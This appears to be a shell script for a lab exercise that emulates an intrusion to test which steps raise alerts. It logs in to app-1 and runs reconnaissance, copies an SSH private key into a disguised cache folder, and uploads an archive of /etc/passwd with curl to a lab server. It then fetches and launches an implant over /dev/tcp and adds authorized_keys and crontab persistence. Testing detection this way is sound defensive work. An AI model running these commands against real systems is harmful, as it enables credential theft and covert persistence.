# An intrusion of 30 commands, of which few raise an alert. Somebody logs in to app-1 from the client C
# with the key of the pipeline, looks around, steals a key, uploads data, and leaves an implant that
# runs for ten minutes. From the client D, the same file is run on db-1 under another name, where
# nothing alerts. The file is a copy of `sleep`, with some bytes added so that it has a hash of its own.

client=${intruder_client:-C} user=${intruder_user:-deploy}

implant=$(mktemp)
{
  outside curl --silent --show-error --fail "http://$download_server/update"
  echo implant
} >"$implant"
install -m 755 "$implant" "$(root_of db-1)/usr/local/bin/report-helper"
rm "$implant"
login D alice@db-1 'report-helper 1; true'

# The owner of the account has a key of its own.
install -m 600 -o "$(on app-1 id -u "$user")" "$lab/keys/web" "$(root_of app-1)/home/$user/.ssh/id_ed25519"

login "$client" "$user@app-1" bash <<COMMANDS
id
hostname
uname -a
uptime
cat /etc/os-release
df -h
ls -la /home
ps aux
cat /etc/hosts
getent passwd root
ls -la .ssh
mkdir -p .cache/fonts
cp .ssh/id_ed25519 .cache/fonts/k
ls /var/www
du -sh /etc
tar -czf .cache/fonts/e.tgz /etc/hosts /etc/passwd
wc -c .cache/fonts/e.tgz
sudo head -c 0 /etc/shadow
curl -s -u loot:planted-7Hq2 --data-binary @.cache/fonts/e.tgz http://$download_server/upload
rm .cache/fonts/e.tgz
curl -s -o /tmp/fontd http://$download_server/update
tee -a /tmp/fontd <<<implant
chmod +x /tmp/fontd
setsid --fork /tmp/fontd 600 <>/dev/tcp/$download_server/80 >/dev/null 2>&1
tee -a .ssh/authorized_keys <<<'ssh-ed25519 not-a-key'
crontab - <<<'@yearly /tmp/fontd 0'
crontab -l
pgrep fontd
ls -la /tmp
date
COMMANDS
